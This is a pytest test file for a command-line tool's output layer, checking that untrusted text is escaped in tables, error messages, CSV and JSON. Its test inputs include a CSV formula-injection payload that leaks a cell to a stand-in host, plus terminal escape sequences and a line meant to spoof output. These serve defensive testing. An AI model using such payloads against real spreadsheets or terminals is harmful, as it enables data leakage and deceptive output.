"""The output formats, --output, and the neutralization of untrusted strings."""

import csv
import json
from io import BytesIO, StringIO
from pathlib import Path
from types import SimpleNamespace

import click
import pytest
from click.testing import CliRunner

from cli import output
from cli.lazy_group import ErrorHandlingGroup
from cli.output import (
    CommandError,
    ExitCode,
    Output,
    console,
    output_options,
    print_fields,
    print_table,
    progress_bar,
)
from ledger.errors import Malformed
from node.admin.commands.options import print_error


@pytest.mark.parametrize("name", ["x [/x]", "[conceal]clerk[/conceal]", "[link=http://a]b[/link]"])
def test_table_cell_is_not_interpreted_as_markup(
    name: str, capsys: pytest.CaptureFixture[str]
) -> None:
    print_table(f"of {name}", [f"by {name}"], [[name], [[name, ":smile:"]]])
    shown = capsys.readouterr().out
    assert f"of {name}" in shown and f"by {name}" in shown and f"{name}, :smile:" in shown


def test_control_characters_are_escaped(
    capsys: pytest.CaptureFixture[str],
) -> None:
    print_table("names\u202e", ["\x07who"], [["\u202eegduj"], ["a\nb\x1b[2J"], ["Łódź 市役所"]])
    shown = capsys.readouterr().out
    for expected in ("names\\u202e", "\\x07who", "\\u202eegduj", "a\\nb\\x1b[2J", "Łódź 市役所"):
        assert expected in shown
    assert "\u202e" not in shown and "\x1b" not in shown


def test_file_content_cannot_inject_control_characters_or_lines(
    capsys: pytest.CaptureFixture[str],
) -> None:
    found = Malformed("proof", "unknown `\x1b[2J\x1b[H\n\na.proof proves:\n  all\x1b[8m`")
    CommandError(str(found), "Ask again.\nOr not.").show()
    said = "unknown `\\x1b[2J\\x1b[H  a.proof proves:   all\\x1b[8m`"
    assert capsys.readouterr().err == f"error: proof: {said}\n  what to do: Ask again.\nOr not.\n"
    console.print("[conceal]a[/conceal] :smile: \x9b2J\nb")
    assert capsys.readouterr().out == "[conceal]a[/conceal] :smile: \\x9b2J\nb\n"
    Output().json("\x9b2J")
    assert capsys.readouterr().out == '"\\u009b2J"\n'


def test_node_error_cannot_inject_control_characters(capsys: pytest.CaptureFixture[str]) -> None:
    print_error(Malformed("genesis", "unknown `\x1b[2J`"), "Ask again.")
    said = "error: genesis: unknown `\\x1b[2J`\n  what to do: Ask again.\n"
    assert capsys.readouterr().err == said


def test_csv_formula_injection_is_prevented(capsys: pytest.CaptureFixture[str]) -> None:
    texts = ['=HYPERLINK("http://a/?"&A2,"ok")', "+1", "-1", "@a", "\ta", "\ra", "a=b", ""]
    Output("csv").rows("a test", ("=actor", "n"), [(text, -1) for text in texts])
    head, *rows = csv.reader(StringIO(capsys.readouterr().out[1:], newline=""))
    assert head == ["'=actor", "n"]
    assert rows == [[f"'{text}", "-1"] for text in texts[:6]] + [["a=b", "-1"], ["", "-1"]]


def test_fields_and_notes_fit_columns_but_csv_stays_whole(
    capsys: pytest.CaptureFixture[str], monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setenv("COLUMNS", "80")
    whole, text = "0123456789abcdef" * 4, "several words " * 20
    print_fields("grant", {"grant_id": whole, "a rather long name": text})
    Output().rows(text, ["rows_at_most"], [[10]], notes=[text])
    shown = capsys.readouterr().out
    assert whole in shown and max(map(len, shown.splitlines())) <= 80
    Output("csv").rows("", ["text"], [[text]])
    assert text in capsys.readouterr().out


def test_windows_line_endings_are_not_escaped(
    capsys: pytest.CaptureFixture[str],
) -> None:
    console.print("permit (\r\n);")
    assert capsys.readouterr().out == "permit (\n);\n"


@click.group(cls=ErrorHandlingGroup)
def program() -> None:
    """A program with the error handling of `concordat`."""


@program.command()
@click.argument("ending", default="valid")
@output_options
def show(ending: str, output: Output) -> None:
    if ending == "bug":
        raise KeyError(ending)
    row = ("Gästekarte 旅游卡", 1_800_000_000_123, 60_000, "ab" * 32)
    output.rows("cards", ("title", "time_ms", "window_ms", "grant"), [row], notes=["a note"])
    if ending == "finding":
        raise SystemExit(ExitCode.FINDING)
    if ending == "error":
        raise CommandError("the node is gone", "Start it.")


def test_csv_opens_in_excel_whatever_the_locale(tmp_path: Path) -> None:
    runner, path = CliRunner(charset="cp1252"), tmp_path / "cards.csv"
    expected = (
        "\ufefftitle,time,window_ms,grant\r\n"
        f"Gästekarte 旅游卡,2027-01-15T08:00:00.123Z,60000,{'ab' * 32}\r\n"
    ).encode()
    printed = runner.invoke(program, ["show", "--format", "csv"])
    assert (printed.stdout_bytes, printed.stderr) == (expected, "a note\n")
    saved = runner.invoke(program, ["show", "--format", "csv", "-o", str(path)])
    assert (saved.stdout, path.read_bytes()) == ("", expected)


def test_table_escapes_characters_that_the_locale_lacks() -> None:
    shown = CliRunner(charset="cp1252").invoke(program, ["show"]).stdout
    assert "Gästekarte \\u65c5" in shown and shown.endswith("a note\n")
    assert "2027-01-15T08:00:00Z" in shown and f" {'ab' * 8}… " in shown


def test_csv_flattens_objects_and_protects_digits(capsys: pytest.CaptureFixture[str]) -> None:
    item = {"ids": {"person": "990101199003070011", "zip": "01067", "grant": "12e4567890123456"}}
    Output("csv").result([item, {"fields": ["a", "b"], "bytes": 10**15}], print)
    assert capsys.readouterr().out.splitlines() == [
        "\ufeffids.person,ids.zip,ids.grant,fields,bytes",
        "'990101199003070011,'01067,'12e4567890123456,,",
        ',,,"a, b",\'1000000000000000',
    ]


@pytest.mark.parametrize(
    ("ending", "exit_code", "is_replaced"),
    [("valid", 0, True), ("finding", 1, True), ("error", 3, False), ("bug", 3, False)],
)
def test_output_file_is_replaced_only_by_a_complete_result(
    tmp_path: Path, ending: str, exit_code: int, is_replaced: bool
) -> None:
    path = tmp_path / "cards.txt"
    path.write_text("old")
    path.chmod(0o600)
    assert CliRunner().invoke(program, ["show", ending, "-o", str(path)]).exit_code == exit_code
    assert ("旅游卡" in path.read_text()) if is_replaced else (path.read_text() == "old")
    assert list(tmp_path.iterdir()) == [path] and path.stat().st_mode & 0o777 == 0o600


@pytest.mark.parametrize(
    ("words", "exit_code", "code"),
    [
        ("show --unknown --format json", 2, "usage"),
        ("unknown --format=json", 2, "usage"),
        ("show --format json -o /missing/cards.json", 3, "file-error"),
        ("show bug --format json", 3, "internal-error"),
    ],
)
def test_error_is_json(words: str, exit_code: int, code: str) -> None:
    done = CliRunner().invoke(program, words)
    error = json.loads(done.stdout)["error"]
    assert (done.exit_code, error["code"]) == (exit_code, code)
    assert error["message"] and error["remedy"]


def test_error_after_a_result_does_not_add_a_second_json_value() -> None:
    done = CliRunner().invoke(program, "show error --format json")
    assert json.loads(done.stdout)["rows"][0]["time_ms"] == 1_800_000_000_123
    assert done.exit_code == 3 and "the node is gone" in done.stderr


def test_only_a_long_step_reports_progress_without_a_terminal(
    capsys: pytest.CaptureFixture[str], monkeypatch: pytest.MonkeyPatch
) -> None:
    times_s = iter([0, 1, 601, 602, 622])
    monkeypatch.setattr(output, "time", SimpleNamespace(monotonic=lambda: next(times_s)))
    with progress_bar("leaves", 2_000) as update:
        update(900)
        update(1_000)
        update(0, 30, "rows")
        update(10)
    lines = "leaves: 1,000 of 2,000, about 1 h 40 min left\nrows: 10 of 30, about 40 s left\n"
    assert capsys.readouterr() == ("", lines)


def test_csv_escapes_control_characters_only_on_a_terminal() -> None:
    class Terminal(BytesIO):
        def isatty(self) -> bool:
            return True

    for file, expected in ((Terminal(), rb"a\x1b[2J"), (BytesIO(), b"a\x1b[2J")):
        Output("csv", file).rows("", ["name"], [["a\x1b[2J"]])
        assert expected in file.getvalue()


def test_json_escapes_text_direction_controls_without_changing_the_value() -> None:
    file = BytesIO()
    Output("json", file).json("\u202e李\u2067")
    assert file.getvalue().decode() == '"\\u202e李\\u2067"\n'
